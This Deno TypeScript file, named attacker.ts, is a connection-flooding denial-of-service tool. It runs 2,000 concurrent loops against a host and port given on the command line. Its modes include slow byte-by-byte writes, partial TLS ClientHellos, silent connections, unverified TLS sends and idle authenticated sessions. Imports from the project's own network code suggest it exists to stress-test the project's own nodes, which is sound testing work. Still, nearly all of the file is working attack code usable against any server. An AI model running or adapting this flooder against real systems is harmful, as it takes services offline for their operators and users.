/**
 * A program that floods a node with connections until it is killed. `WAY` selects what each connection sends.
 *
 * Usage: `attacker.ts WAY HOST PORT [SECRET-FILE]`
 */

import { connect } from "node:tls";

const [way = "", hostname = "", port = "", secretPath = ""] = Deno.args;
const target = { hostname, port: Number(port) };
/** The number of attempts that run at the same time. */
const AT_ONCE = 2_000;
const sleep = (ms: number) => new Promise<void>((resolve) => setTimeout(resolve, ms));

/** Read until the other side closes the connection. */
async function wait(socket: Deno.Conn): Promise<void> {
  const buffer = new Uint8Array(4096);
  while (await socket.read(buffer).catch(() => null) !== null);
}

/** Record the first message of a TLS client, the ClientHello. */
async function clientHello(): Promise<Uint8Array> {
  using listener = Deno.listen({ hostname: "127.0.0.1", port: 0 });
  const accepted = listener.accept();
  const socket = await Deno.connect({ hostname: "127.0.0.1", port: listener.addr.port });
  const secured = await Deno.startTls(socket, { hostname: "denamo" });
  using called = await accepted;
  const hello = new Uint8Array(4096);
  const count = await called.read(hello);
  secured.close();
  return hello.slice(0, count!);
}

/** Connect with TLS without checking the node's certificate, send `bytes`, and read until the connection ends. */
function speak(bytes: Uint8Array): Promise<void> {
  return new Promise((resolve) => {
    const socket = connect({ host: hostname, port: target.port, rejectUnauthorized: false }, () => {
      if (bytes.length > 0) socket.write(bytes);
    });
    socket.on("error", () => {});
    socket.on("close", () => resolve());
    socket.resume();
  });
}

const hello = await clientHello();

/** The network of a client that knows the secret. */
async function insider() {
  const { createCredentials } = await import("../../../net/sockets/credentials.ts");
  const { SecureNetwork } = await import("../../../net/sockets/secure_network.ts");
  return new SecureNetwork(await createCredentials({ secrets: [Deno.readTextFileSync(secretPath)] }));
}

const network = secretPath === "" ? null : await insider();

/** A single attempt, for each way. */
const WAYS: Record<string, () => Promise<void>> = {
  silent: async () => {
    using socket = await Deno.connect(target);
    await wait(socket);
  },
  half: async () => {
    using socket = await Deno.connect(target);
    await socket.write(hello.subarray(0, 100));
    await wait(socket);
  },
  slow: async () => {
    using socket = await Deno.connect(target);
    for (const byte of hello) {
      await socket.write(Uint8Array.of(byte));
      await sleep(1_000);
    }
  },
  hello: async () => {
    using socket = await Deno.connect(target);
    await socket.write(hello);
    await socket.read(new Uint8Array(4096));
  },
  mute: () => speak(new Uint8Array(0)),
  guess: () => speak(crypto.getRandomValues(new Uint8Array(32))),
  idle: async () => {
    const connection = await network!.connect({ host: hostname, port: target.port }, 5_000);
    while (await connection.read(new Uint8Array(4096)) !== null);
    connection.close();
  },
};

for (let worker = 0; worker < AT_ONCE; worker++) {
  void (async () => {
    for (;;) await WAYS[way]!().catch(() => sleep(10));
  })();
}
